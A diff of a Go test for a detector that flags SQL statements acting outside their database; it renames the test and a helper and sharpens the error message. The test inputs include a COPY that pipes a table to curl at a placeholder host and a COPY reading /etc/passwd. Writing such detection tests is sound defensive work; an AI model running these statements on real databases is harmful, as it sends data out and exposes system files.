@@ -5,7 +5,7 @@ import (
 	"testing"
 )
 
-func TestWhatReachesBeyondItsDatabaseIsNotRehearsed(t *testing.T) {
+func TestStatementsActingOutsideDatabaseAreNotRehearsed(t *testing.T) {
 	for sql, want := range map[string]string{
 		"COPY orders TO PROGRAM 'curl -d @- http://x'":                   "Line 1, COPY, acts outside the database.",
 		"SELECT 1;\nCOPY orders FROM '/etc/passwd'":                      "Line 2, COPY, acts",
@@ -53,9 +53,9 @@ func TestWhatReachesBeyondItsDatabaseIsNotRehearsed(t *testing.T) {
 		"COPY t TO STDOUT":                         "",
 		"ALTER TABLE t ADD x int VIRTUAL NONSENSE": "",
 	} {
-		got := externalAccessReason(steps(sql)[0])
+		got := externalAccessReason(parseSteps(sql)[0])
 		if want == "" && got != "" || !strings.Contains(got, want) {
-			t.Errorf("%s: %q", sql, got)
+			t.Errorf("%s: got %q, want %q", sql, got, want)
 		}
 	}
 }
